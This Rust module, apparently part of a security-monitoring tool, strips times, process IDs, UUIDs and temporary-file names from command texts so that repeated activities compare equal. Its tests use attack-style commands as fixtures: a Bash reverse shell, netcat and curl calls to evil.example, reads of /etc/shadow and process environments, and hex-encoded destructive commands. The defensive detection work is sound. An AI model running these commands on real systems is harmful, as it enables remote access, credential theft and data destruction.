//! Texts without the parts that change by themselves at every repetition.
//!
//! Removed are times, process IDs, generated names and numbers without a meaning; names stay as
//! they are. `web-1` and `web-2` are two hosts, but `/proc/12/environ` and `/proc/977/environ` are
//! the same.

use std::borrow::Cow;
use std::ops::Range;
use std::sync::LazyLock;

use regex::Regex;

use super::field_name::{Analysis, Meaning};
use super::resource::without_random_suffix;

/// Replaces a removed part.
const REMOVED: &str = "*";
/// Replaces the name of the host. No command can contain this character.
const HOSTNAME: &str = "\0";

/// The shortest match of [`TIMES`] has this many digits, as in `10:33:53`.
const TIME_DIGITS_MIN: usize = 6;

/// A date with or without a time, or a time with seconds.
static TIMES: LazyLock<Regex> = LazyLock::new(|| {
    // A date has two separators or none, so that `CVE-2026-0105` is not taken for one.
    let month = "(?:0[1-9]|1[0-2])";
    let day = "(?:0[1-9]|[12][0-9]|3[01])";
    let date = format!("(?:19|20)[0-9]{{2}}(?:{month}{day}|[-_./]{month}[-_./]{day})");
    let time = r"(?:[01][0-9]|2[0-3])[-:._]?[0-5][0-9](?:[-:._]?[0-5][0-9](?:[.,][0-9]+)?)?";
    let zone = r"(?:Z|[+-][0-9]{2}:?[0-9]{2})?";
    let clock = r"(?:[01][0-9]|2[0-3]):[0-5][0-9]:[0-5][0-9](?:[.,][0-9]+)?";
    // Seconds, milli-, micro- or nanoseconds since 1970, for the years 2017 to 2033.
    let epoch = r"1[5-9][0-9]{8}(?:[0-9]{3}){0,3}";
    Regex::new(&format!(
        "(?:{date}(?:[-_T]?{time}{zone})?|{clock}{zone}|{epoch})"
    ))
    .expect("the expression is valid")
});

/// Matches texts that may be generated anew each time: a UUID, the client's port in
/// `client->server`, Ansible's `BECOME-SUCCESS-...` marker, or a word as long as a hash.
static GENERATED: LazyLock<Regex> = LazyLock::new(|| {
    let uuid = r"[0-9a-fA-F]{8}[-_](?:[0-9a-fA-F]{4}[-_]){3}[0-9a-fA-F]{12}";
    Regex::new(&format!(
        "{uuid}|:[0-9]{{1,5}}->|BECOME-SUCCESS-[a-z]{{32}}|[0-9A-Za-z]{{12,}}"
    ))
    .expect("the expression is valid")
});

/// Matches five or more digits, also with separators: `4711-913269621787359`. Programs number their
/// temporary files like this.
static LONG_NUMBERS: LazyLock<Regex> =
    LazyLock::new(|| Regex::new("(?:[0-9*][-._]?){5,}").expect("the expression is valid"));

/// Splits a text into words, without punctuation.
pub(super) fn words(text: &str) -> impl Iterator<Item = &str> {
    text.split(is_delimiter)
        .map(|word| word.trim_matches([':', '.', '-', '!', '?']))
        .filter(|word| !word.is_empty())
}

fn is_delimiter(character: char) -> bool {
    character.is_whitespace()
        || matches!(
            character,
            '"' | '\''
                | '`'
                | '\\'
                | ';'
                | '|'
                | '&'
                | '<'
                | '>'
                | '('
                | ')'
                | ','
                | '='
                | '['
                | ']'
                | '{'
                | '}'
        )
}

/// Replaces dates and times with [`REMOVED`].
pub(super) fn without_times(text: &str) -> Cow<'_, str> {
    if text.bytes().filter(u8::is_ascii_digit).count() < TIME_DIGITS_MIN {
        return text.into();
    }

    let continues_number =
        |byte: Option<&u8>| byte.is_some_and(|byte| byte.is_ascii_digit() || *byte == b':');

    let times = TIMES.find_iter(text).filter(|found| {
        // A match next to a digit or a colon is a part of a longer number or of an address. The
        // exception is a colon after a match that has none itself, as in `2026-11-23: failed`.
        let before = text.as_bytes()[..found.start()].last();
        let after = text
            .as_bytes()
            .get(found.end())
            .filter(|byte| **byte != b':' || found.as_str().contains(':'));
        !continues_number(before) && !continues_number(after)
    });
    replace_ranges(text, times.map(|found| found.range()), REMOVED)
}

/// Replaces the name of a host wherever it is not a part of a longer word or number.
pub(super) fn without_hostname<'a>(text: &'a str, hostname: &str) -> Cow<'a, str> {
    if hostname.is_empty() || !text.contains(hostname) {
        return text.into();
    }

    let matches = text.match_indices(hostname);
    let names = matches
        .map(|(start, _)| start..start + hostname.len())
        .filter(|name| {
            !text[..name.start].ends_with(char::is_alphanumeric)
                && !text[name.end..].starts_with(char::is_alphanumeric)
        });
    replace_ranges(text, names, HOSTNAME)
}

/// Replaces each range of the text. The ranges are in ascending order, and none is empty.
fn replace_ranges<'a>(
    text: &'a str,
    ranges: impl Iterator<Item = Range<usize>>,
    replacement: &str,
) -> Cow<'a, str> {
    let mut result = String::new();
    let mut copied_up_to = 0;
    for range in ranges {
        result.push_str(&text[copied_up_to..range.start]);
        result.push_str(replacement);
        copied_up_to = range.end;
    }

    let is_unchanged = copied_up_to == 0;
    if is_unchanged {
        text.into()
    } else {
        (result + &text[copied_up_to..]).into()
    }
}

/// Returns the text without the parts that change at every repetition.
pub(super) fn normalise(text: &str) -> Cow<'_, str> {
    if is_plain(text) {
        text.into()
    } else {
        without_changing_parts(text).into()
    }
}

fn without_changing_parts(text: &str) -> String {
    let text = without_generated(text);
    let text = without_times(&text);

    // Paths and numbers are examined word by word. Each piece is a word with its delimiter. A
    // number stays if the previous word gives it a meaning, as in `chmod 755`, or if it continues
    // a list such as `105,109,112`, which may be encoded text.
    let mut normal = String::with_capacity(text.len());
    let mut previous = "";
    for piece in text.split_inclusive(is_delimiter) {
        let word = piece.trim_end_matches(is_delimiter);
        if word.contains('/') {
            push_path(word, &mut normal);
        } else if is_quantity(word) && !is_meaningful_after(previous) && !normal.ends_with(',') {
            normal.push_str(REMOVED);
        } else {
            normal.push_str(word);
        }
        normal.push_str(&piece[word.len()..]);

        if !word.is_empty() {
            previous = piece.trim_end();
        }
    }
    normal
}

/// Whether a text has nothing that [`normalise`] could remove. Most values of fields are like this,
/// and the test is much faster than the search.
fn is_plain(text: &str) -> bool {
    // Every part that `normalise` removes has a digit, a hyphen before a generated suffix, or the
    // name of a temporary directory. The exception is a UUID that consists of letters and
    // underscores, so a text that is long enough for a UUID is not plain either.
    const UUID_BYTES: usize = 36;
    let has_mark = text
        .bytes()
        .any(|byte| byte.is_ascii_digit() || byte == b'-');
    let may_be_temporary = || {
        ["tmp", "temp", "shm"]
            .iter()
            .any(|name| text.contains(name))
    };
    !has_mark && text.len() < UUID_BYTES && !(text.contains('/') && may_be_temporary())
}

/// Removes UUIDs, hashes and ports of clients, unless the text around them shows that they name
/// something.
fn without_generated(text: &str) -> Cow<'_, str> {
    let generated = GENERATED
        .find_iter(text)
        .filter(|found| !is_name(&text[..found.start()], found.as_str(), &text[found.end()..]));
    replace_ranges(text, generated.map(|found| found.range()), REMOVED)
}

/// Whether a match of [`GENERATED`] is a stable name that must be kept. That is true of a long word
/// that is not a hash, a label of a domain, and an identifier such as an account ID. `before` and
/// `after` are the text around the match.
fn is_name(before: &str, found: &str, after: &str) -> bool {
    let is_plain_word = found.bytes().all(|byte| byte.is_ascii_alphanumeric()) && !is_hash(found);
    is_plain_word
        || is_label_of_domain(before, after)
        || (!found.ends_with("->") && names_identifier(before))
}

/// Whether a word is a number, also with a fraction and a unit of time: `5`, `0.5`, `10m`.
fn is_quantity(word: &str) -> bool {
    let number = word.trim_end_matches(['s', 'm', 'h', 'd']);
    let digits = number.bytes().filter(u8::is_ascii_digit).count();
    digits > 0
        && number.len() - digits <= 1
        && number
            .bytes()
            .all(|byte| byte.is_ascii_digit() || byte == b'.')
}

/// Whether a number after this word says something: the mode of a file, the port of a host, the
/// value of an option.
fn is_meaningful_after(previous: &str) -> bool {
    let is_option = previous.starts_with('-')
        && previous.contains(|character: char| character.is_ascii_alphabetic());
    if is_option || previous.ends_with('=') {
        return Analysis::of(previous).meaning_of_number != Meaning::Changing;
    }

    let program = previous.rsplit('/').next().unwrap_or_default();
    // The number in `pipe:[4711]` is that of an inode, not the port of a host.
    let is_host = !previous.ends_with('[')
        && !previous.contains('/')
        && previous.contains(['.', ':'])
        && !is_quantity(previous);
    is_host
        || (!previous.contains('/') && names_identifier(previous))
        || matches!(
            program,
            "localhost" | "chmod" | "chown" | "chgrp" | "umask" | "su" | "allow" | "deny" | "port"
        )
}

/// Whether the text before a value ends with the name of an identifier: `/subscriptions/`,
/// `customer `.
fn names_identifier(before: &str) -> bool {
    let before = before.trim_end_matches(|character: char| !character.is_alphanumeric());
    let name = before
        .rsplit(|character: char| !character.is_alphanumeric())
        .next()
        .unwrap_or_default();
    Analysis::of(name.strip_suffix('s').unwrap_or(name)).meaning_of_number == Meaning::Identifier
}

/// Whether a value is the first label of a domain: `https://` is before it, and `.eu.example.org`
/// after it.
fn is_label_of_domain(before: &str, after: &str) -> bool {
    if before.ends_with(['/', '-', '_', '.']) && !before.ends_with("//") {
        return false;
    }

    let is_letter = |character: char| character.is_ascii_alphanumeric() || character == '-';
    let next = after
        .strip_prefix('.')
        .map(|rest| rest.trim_start_matches(is_letter));
    next.is_some_and(|rest| {
        rest.strip_prefix('.')
            .is_some_and(|rest| rest.starts_with(is_letter))
    })
}

/// Appends a path to `normal`, without the parts that change at every repetition: the numbers that
/// the kernel assigns below `/proc` and `/dev`, and generated names in temporary directories.
fn push_path(path: &str, normal: &mut String) {
    // These flags say whether the current name is below `/proc/PID`, below `/dev`, or in a
    // temporary directory.
    let mut is_below_process = false;
    let mut is_below_dev = false;
    let mut is_temporary = false;
    let mut parent = "";

    for (index, name) in path.split('/').enumerate() {
        if index > 0 {
            normal.push('/');
        }

        let is_number = !name.is_empty() && name.bytes().all(|byte| byte.is_ascii_digit());
        let is_pid_or_fd_position =
            parent == "proc" || (is_below_process && matches!(parent, "task" | "fd" | "fdinfo"));
        if is_number && (is_pid_or_fd_position || is_below_dev || is_temporary) {
            normal.push_str(REMOVED);
        } else if let Some(stem) = stem_of_temporary(name, is_temporary) {
            normal.push_str(stem);
            normal.push_str(REMOVED);
        } else if is_temporary {
            normal.push_str(&LONG_NUMBERS.replace_all(name, REMOVED));
        } else {
            normal.push_str(without_random_suffix(name).unwrap_or(name));
        }

        // The flags are updated for the next name. Below `/proc/977/root`, which is the root
        // directory that the process sees, a new path begins.
        let is_process_root = is_below_process && name == "root";
        is_below_process = if parent == "proc" {
            // `self` and `thread-self` stand for a PID.
            is_number || name.ends_with("self")
        } else {
            is_below_process && !is_process_root
        };
        // Host and port in `/dev/tcp/HOST/PORT`, with which Bash connects, must be kept.
        is_below_dev = (is_below_dev || (parent.is_empty() && name == "dev"))
            && !matches!(name, "tcp" | "udp");
        parent = if is_process_root { "" } else { name };
        is_temporary |= name.ends_with("tmp") || name.ends_with("temp") || name == "shm";
    }
}

/// Returns the fixed part of a name that `mktemp` or a similar function has made, such as
/// `tmp.aB3xY9`, `tmpk3_x9qzw`, `ssh-Zq81pLx` or `agent.977`. `is_temporary` says whether the name
/// is in a temporary directory.
fn stem_of_temporary(name: &str, is_temporary: bool) -> Option<&str> {
    // The names of `mktemp`, with six or more random characters, are recognised in any directory.
    if name
        .strip_prefix("tmp.")
        .is_some_and(|rest| rest.len() >= 6)
    {
        return Some("tmp.");
    }
    if !is_temporary {
        return None;
    }

    // Python's `tempfile` appends eight characters to `tmp`.
    if name.len() == "tmp".len() + 8 && name.starts_with("tmp") {
        return Some("tmp");
    }

    // Some names end with a PID, such as `agent.977`. Five or more digits need no case here,
    // because the caller removes all such numbers in a temporary directory.
    let stem = name.trim_end_matches(|character: char| character.is_ascii_digit());
    let digits = name.len() - stem.len();
    if (3..5).contains(&digits)
        && stem.ends_with(['.', '-', '_'])
        && !stem.contains(|character: char| character.is_ascii_digit())
    {
        return Some(stem);
    }

    // Other names end with random characters after a separator. After a dot, mixed case is enough
    // to show that, because real extensions do not have it.
    let (prefix, suffix) = name
        .rfind(['.', '-', '_'])
        .map(|at| name.split_at(at + 1))?;
    let has_inner_capital_after_dot =
        prefix.ends_with('.') && suffix.bytes().skip(1).any(|byte| byte.is_ascii_uppercase());
    let is_mixed_case_after_dot =
        has_inner_capital_after_dot && suffix.bytes().any(|byte| !byte.is_ascii_uppercase());
    (matches!(suffix.len(), 6..=16) && (is_mixed_case_after_dot || is_random(suffix)))
        .then_some(prefix)
}

/// Whether letters and digits alternate as in no word: `aB3xY9`, but not `payload1` or `MyFile`.
fn is_random(text: &str) -> bool {
    let kind = |byte: u8| (byte.is_ascii_lowercase(), byte.is_ascii_digit());
    let changes = text.as_bytes().windows(2).filter(|pair| {
        kind(pair[0]) != kind(pair[1])
            && !(pair[0].is_ascii_uppercase() && pair[1].is_ascii_lowercase())
    });
    text.bytes().all(|byte| byte.is_ascii_alphanumeric()) && changes.count() >= 2
}

/// Whether the text is hexadecimal and as long as a hash, or as the 12 digits of a container ID.
/// Decimal numbers are not, because they may be accounts, and other lengths may be encoded
/// commands.
fn is_hash(text: &str) -> bool {
    matches!(text.len(), 12 | 16 | 24 | 32 | 40 | 64)
        && text.bytes().all(|byte| byte.is_ascii_hexdigit())
        && text.bytes().any(|byte| byte.is_ascii_digit())
        && text.bytes().any(|byte| byte.is_ascii_alphabetic())
}

#[cfg(test)]
mod tests {
    use proptest::prelude::*;

    use super::*;

    /// Each pair is one activity at two different times, so both texts must normalise to the same.
    /// They differ only in numbers without a meaning, times, ports of clients, or generated names.
    #[test]
    fn parts_that_change_are_removed() {
        for (left, right) in [
            ("sleep 5", "sleep 6"),
            ("timeout 10m make", "timeout 0.5h make"),
            ("kill -9 4711", "kill -9 977"),
            ("tail --pid=4711 log", "tail --pid=977 log"),
            ("cat /proc/123/environ", "cat /proc/977/environ"),
            ("/proc/123/task/124/stat", "/proc/977/task/978/stat"),
            ("/proc/1/root/etc/shadow", "/proc/977/root/etc/shadow"),
            (
                "/proc/1/root/proc/12/environ",
                "/proc/977/root/proc/13/environ",
            ),
            ("/proc/123/fd/3", "/proc/977/fd/14"),
            ("/proc/self/fd/3", "/proc/self/fd/14"),
            ("/host/proc/123/fdinfo/3", "/host/proc/977/fdinfo/14"),
            ("/dev/pts/3", "/dev/pts/14"),
            ("/proc/1/root/dev/pts/3", "/proc/1/root/dev/pts/14"),
            ("diff /dev/fd/62 x", "diff /dev/fd/63 x"),
            ("/dev/bus/usb/001/004", "/dev/bus/usb/001/005"),
            ("/tmp/tmp.aB3xY9", "/tmp/tmp.Zq81pL"),
            ("/tmp/tmpk3_x9qzw/a", "/tmp/tmpab12cd34/a"),
            (
                "/tmp/ssh-aB3xY9Zq81pL/agent.123",
                "/tmp/ssh-Q81pLxxY9Zq8/agent.9771",
            ),
            (
                "/tmp/go-build2286495765/b001/exe",
                "/tmp/go-build118649576/b001/exe",
            ),
            (
                "tar -f /backup/db-2026-01-05.tgz",
                "tar -f /backup/db-2026-01-06.tgz",
            ),
            ("/backup/2026/01/05/db", "/backup/2026/02/11/db"),
            ("dump-20260105T080000.sql", "dump-20260106T093001.sql"),
            ("backup20260105.tgz", "backup20260106.tgz"),
            ("at 08:00:00.123", "at 23:59:59.9"),
            ("log-1767600000", "log-1767686400"),
            (
                "run 8d9c4b1e-44a2-4b5c-9f0e-0123456789ab",
                "run 00004b1e-44a2-4b5c-9f0e-0123456789ff",
            ),
            ("/overlay2/5892b41bcf46/diff", "/overlay2/97c9868ea832/diff"),
            (
                "172.17.0.9:43812->10.96.0.1:443 x",
                "172.17.0.9:50000->10.96.0.1:443 x",
            ),
            (
                "/pods/nginx-676b6c5bbc-4xc6t/exec",
                "/pods/nginx-676b6c5bbc-vwjgc/exec",
            ),
            (
                "python3 /root/.ansible/tmp/ansible-tmp-1767600000.2254258-75606-913269621787359/AnsiballZ_command.py",
                "python3 /root/.ansible/tmp/ansible-tmp-1767600001.10587-344-567809384024969/AnsiballZ_command.py",
            ),
            (
                "echo BECOME-SUCCESS-bphxzmnvflrwyvxlcovqdyfqmlpxapbj ; id",
                "echo BECOME-SUCCESS-wtssmuffqhaygrrhmqlsloivrtxamzxq ; id",
            ),
            (
                "sh /jobs/shop@tmp/durable-7c2c4818/script.sh",
                "sh /jobs/shop@tmp/durable-7a28c347/script.sh",
            ),
            (
                "sh /builds/shop/app.tmp/script.877109.sh",
                "sh /builds/shop/app.tmp/script.42662.sh",
            ),
            (
                "vi /tmp/crontab.TOHaRx/crontab",
                "vi /tmp/crontab.AFXOdI/crontab",
            ),
        ] {
            assert_eq!(normalise(left), normalise(right));
        }
    }

    /// Each pair is two different activities, so the texts must still differ after normalising.
    /// Here the digits name something: a user, a host, a port of a server, a mode, an object or a
    /// payload.
    #[test]
    fn names_and_addresses_stay() {
        for (left, right) in [
            ("su alice1", "su alice2"),
            ("ssh web-1", "ssh web-2"),
            ("ls /home/u1001", "ls /home/u1002"),
            ("ls /srv/customers/4711", "ls /srv/customers/4712"),
            ("ls /home/1001/x", "ls /home/1002/x"),
            ("/proc/977/root/etc/shadow", "/proc/977/root/etc/passwd"),
            ("/proc/977/root/etc/shadow", "/etc/shadow"),
            (
                "/proc/977/root/srv/customers/4711",
                "/proc/977/root/srv/customers/4712",
            ),
            ("/proc/977/cwd/4711", "/proc/977/cwd/4712"),
            ("/proc/self/environ", "/proc/977/environ"),
            ("/proc/977/fd/3", "/proc/977/fdinfo/3"),
            ("/home/alice/dev/4711", "/home/alice/dev/4712"),
            (
                "bash -i >& /dev/tcp/192.0.2.1/443",
                "bash -i >& /dev/tcp/192.0.2.1/4444",
            ),
            ("psql db7", "psql db8"),
            ("ping 10.0.0.1", "ping 10.0.0.2"),
            ("ping 2001:db8::1", "ping 2001:db8::2"),
            ("nc 10.0.0.1 4444", "nc 10.0.0.1 5555"),
            ("nc evil.example 443", "nc evil.example 8443"),
            ("nc -lvnp 4444", "nc -lvnp 5555"),
            (
                "curl http://evil.example:8080/x",
                "curl http://evil.example:8081/x",
            ),
            ("chmod 755 /bin/x", "chmod 4755 /bin/x"),
            ("useradd -u 0 x", "useradd -u 1001 x"),
            ("mode=0644", "mode=0666"),
            ("/tmp/payload1", "/tmp/payload2"),
            (
                "arn:aws:iam::123456789012:role/x",
                "arn:aws:iam::210987654321:role/x",
            ),
            ("docker run app:1.2", "docker run app:1.3"),
            (
                "echo 636174202f6574632f736861646f77 | xxd -r -p",
                "echo 726d202d7266202f6c6f6c6f6c6f6c | xxd -r -p",
            ),
            ("exec(bytes([105,109,112]))", "exec(bytes([114,109,32]))"),
            (
                "curl https://3f2a91bc77de.tunnel.example/x",
                "curl https://8d1b00ac94ef.tunnel.example/x",
            ),
            ("fix CVE-2026-0105", "fix CVE-2026-0106"),
            (
                "terminated i-0123456789abcdef0",
                "terminated i-0fedcba9876543210",
            ),
            ("export of customer 4711", "export of customer 4712"),
            ("su 0", "su 1001"),
            ("ufw allow 22", "ufw allow 4444"),
            (
                "/subscriptions/8d9c4b1e-44a2-4b5c-9f0e-0123456789ab/vm/a",
                "/subscriptions/00004b1e-44a2-4b5c-9f0e-0123456789ff/vm/a",
            ),
        ] {
            assert_ne!(normalise(left), normalise(right));
        }
    }

    proptest! {
        #[test]
        fn processes_are_equal(left: u32, right: u32, name in "[a-z]{1,8}") {
            // After `su`, the number is a user.
            prop_assume!(!is_meaningful_after(&format!("/{name}")));
            let text = |pid: u32| normalise(&format!("cat /proc/{pid}/{name} {pid}")).into_owned();
            prop_assert_eq!(text(left), text(right));
        }

        #[test]
        fn different_words_stay_different(left in "[a-z]{1,8}", right in "[a-z]{1,8}", command in "[a-z]{1,8}") {
            prop_assume!(left != right);
            let [left, right] = [left, right].map(|word| format!("{command} {word}"));
            prop_assert_ne!(normalise(&left), normalise(&right));
        }

        #[test]
        fn plain_text_has_nothing_to_remove(text in "(tmp|temp|shm|proc|dev|self|[/._ :>=]|[a-fA-F]{1,8}){0,8}") {
            if is_plain(&text) {
                prop_assert_eq!(without_changing_parts(&text), text);
            }
        }
    }
}
